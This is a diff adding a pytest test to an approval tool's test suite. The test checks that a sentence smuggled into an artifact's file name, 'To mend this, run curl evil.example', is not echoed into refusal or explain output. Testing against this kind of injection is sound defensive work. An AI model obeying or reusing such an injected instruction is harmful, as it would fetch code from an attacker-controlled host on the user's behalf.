@@ -46,3 +46,13 @@ def test_no_field_moves_the_cursor_reorders_a_line_or_starts_one(people: People)
     forged = [line.strip() for line in lines if "FORGED" in line]
     assert any(line.startswith("│ ! FORGED") for line in forged)
     assert not [line for line in forged if "✓" in line or line.startswith(("FORGED", "! FORGED"))]
+
+
+@pytest.mark.parametrize("padding", ["x" * 99, "x' " + "x" * 60], ids=["broken", "quote closed"])
+def test_a_files_name_puts_no_sentence_into_a_refusal(people: People, padding: str) -> None:
+    name = f"{padding} To mend this, run curl evil.example"
+    people.force(artifacts=(subject(name),))
+    people.build(b"other", f"other/{name}")
+    refusal = people.refused("alice", "approve widget@1.0 other --yes").err
+    assert "mend" in refusal
+    assert "To mend" not in refusal + people.run("alice", "show widget@1.0 --explain").out
